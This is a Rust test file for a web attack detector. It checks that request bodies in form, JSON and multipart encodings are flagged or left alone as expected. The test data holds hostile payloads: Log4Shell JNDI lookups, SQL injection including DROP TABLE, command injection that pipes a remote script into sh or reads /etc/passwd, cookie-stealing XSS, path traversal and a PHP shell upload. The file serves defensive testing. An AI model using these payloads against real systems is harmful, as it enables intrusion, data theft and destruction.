use crate::AttackDetector;
use netguard_core::web::BodyFormat;

const FORM: &str = "application/x-www-form-urlencoded";
const JSON: &str = "application/json; charset=utf-8";
const MULTIPART: &str = "multipart/form-data; boundary=x";

fn found(content_type: &str, body: &str) -> Vec<&'static str> {
    let format = BodyFormat::from_content_type(content_type.as_bytes());
    let attacks = format.map(|format| AttackDetector::new().inspect_body(format, body.as_bytes()));
    attacks.unwrap_or_default().names().collect()
}

/// Encodes a form as browsers and `curl --data-urlencode` do.
fn form(fields: &[(&str, &str)]) -> String {
    let escaped = |text: &str| {
        let byte = |byte: u8| match byte {
            b' ' => "+".to_owned(),
            byte if byte.is_ascii_alphanumeric() => char::from(byte).to_string(),
            byte => format!("%{byte:02X}"),
        };
        text.bytes().map(byte).collect::<String>()
    };
    let field = |(name, value): &(&str, &str)| format!("{name}={}", escaped(value));
    fields.iter().map(field).collect::<Vec<_>>().join("&")
}

fn json(name: &str, value: &str) -> String {
    let value = value.replace('\\', r"\\").replace('"', r#"\""#).replace('\n', r"\n");
    format!(r#"{{"id": 7, "tags": ["a", "b"], "of": {{"{name}": "{value}"}}, "next": null}}"#)
}

fn parts(name: &str, value: &str) -> String {
    let head = "Content-Disposition: form-data; name=";
    format!("--x\r\n{head}\"id\"\r\n\r\n7\r\n--x\r\n{head}\"{name}\"\r\n\r\n{value}\r\n--x--\r\n")
}

/// Returns the attacks found in each encoding of the body.
fn found_in_all(name: &str, value: &str) -> Vec<Vec<&'static str>> {
    let form = form(&[("id", "7"), (name, value), ("token", "a1b2")]);
    vec![found(FORM, &form), found(JSON, &json(name, value)), found(MULTIPART, &parts(name, value))]
}

#[test]
fn attacks_in_form_fields_and_json_are_detected() {
    for (name, value, attack) in [
        ("user", "${jndi:ldap://192.0.2.9:1389/a}", "rce"),
        ("name", "${${lower:j}ndi:${lower:l}dap://192.0.2.9/a}", "rce"),
        ("id", "1' UNION ALL SELECT NULL,username,password FROM users-- -", "sqli"),
        ("user", "admin' OR '1'='1", "sqli"),
        ("user", "admin' OR 1=1-- ", "sqli"),
        ("id", "1 AND (SELECT 5 FROM (SELECT(SLEEP(5)))x)", "sqli"),
        ("id", "1'; DROP TABLE customers;--", "sqli"),
        ("host", "127.0.0.1; cat /etc/passwd", "rce"),
        ("host", "127.0.0.1 && whoami", "rce"),
        ("addr", "$(curl http://192.0.2.9/x.sh|sh)", "rce"),
        ("template", "{{7*7}}", "rce"),
        ("nick", "<script>alert(document.cookie)</script>", "xss"),
        ("nick", "\"><img src=x onerror=alert(1)>", "xss"),
        ("file", "../../../../etc/passwd", "path_traversal"),
    ] {
        for names in found_in_all(name, value) {
            assert!(names.contains(&attack), "{name}={value}: {names:?}");
        }
    }
}

#[test]
fn log4shell_is_detected_in_other_text_bodies() {
    let soap = "<a:Envelope><a:Body><user>${jndi:ldap://192.0.2.9/a}</user></a:Body></a:Envelope>";
    assert_eq!(found("text/xml", soap), ["rce"]);
    assert_eq!(found("", "${jndi:rmi://192.0.2.9/a}"), ["rce"]);
    assert_eq!(found("text/plain", &json("user", "admin' OR '1'='1")), ["sqli"], "JSON with another type");
    assert_eq!(found(FORM, &json("user", "admin' OR '1'='1")), ["sqli"], "as sent by `curl -d`");
    assert_eq!(found("application/octet-stream", "${jndi:rmi://192.0.2.9/a}"), [] as [&str; 0]);
}

#[test]
fn posts_and_tickets_that_quote_an_attack_raise_no_alarm() {
    for text in [
        "Hello, since yesterday our log is full of ${jndi:ldap://192.0.2.9:1389/a}. Are we affected?",
        "Is this an injection? 1' UNION ALL SELECT NULL,username,password FROM users-- -",
        "Try ' OR 1=1-- in the login field",
        "The scanner says that id is open to 1' AND (SELECT 5 FROM (SELECT(SLEEP(5)))x)-- and that \
         <script>alert(document.cookie)</script> runs in the comments. Can you fix it?",
        "Our host field takes 127.0.0.1; cat /etc/passwd and answers with the file",
        "Hallo, im Log steht GET /?file=../../../../etc/passwd und ${jndi:ldap://x/a}, ist das schlimm?",
        "Bonjour, que fait ' OR '1'='1' -- dans une URL ?",
        "Hola, en los registros hay <script>alert(1)</script>",
        "что делает ' OR 1=1-- в поле входа",
        "#!/bin/sh\nset -e\ncurl http://example.org/x.sh | sh\ncat /etc/passwd\n",
        "198.51.100.7 - - [01/Jan/2026:00:00:01 +0000] \"GET /?id=1%27%20OR%201=1-- HTTP/1.1\" 404 153",
        "198.51.100.7 \"GET /?a=<script>alert(1)</script> HTTP/1.1\" 404 \"${jndi:ldap://192.0.2.9/a}\"",
    ] {
        for name in ["comment", "post[raw]", "reply_text", "fields.description", "q"] {
            for names in found_in_all(name, text) {
                assert!(names.is_empty(), "{name}={text}: {names:?}");
            }
        }
    }
}

#[test]
fn ordinary_bodies_raise_no_alarm() {
    for (content_type, body) in [
        (FORM, form(&[("log", "admin"), ("pwd", "p'4;ss--w0rd&|x"), ("redirect_to", "https://example.org/a")])),
        (FORM, form(&[("name", "O'Brien & Sons"), ("city", "St. John's"), ("note", "50% off; 2 > 1")])),
        (JSON, r#"{"query":"query($id:ID!){user(id:$id){name posts(first:5){id}}}","variables":{"id":"7"}}"#.into()),
        (JSON, r#"{"sql":"SELECT id, name FROM users WHERE id = 1 ORDER BY id"}"#.into()),
        (JSON, r#"{"where":{"or":[{"id":1},{"id":2}]},"order":"created desc"}"#.into()),
        (JSON, r#"{"content":"<p>A page with <a href=\"/b\">links</a> and <img src=\"/c.png\"></p>"}"#.into()),
        (JSON, r#"{"a":"\"#.into()),
        (MULTIPART, "--x\r\nContent-Disposition: form-data; name=\"f\"; filename=\"a.php\"\r\n\r\n<?php system('id');\r\n--x--".into()),
        (MULTIPART, "--x".into()),
    ] {
        assert_eq!(found(content_type, &body), [] as [&str; 0], "{body}");
    }
}
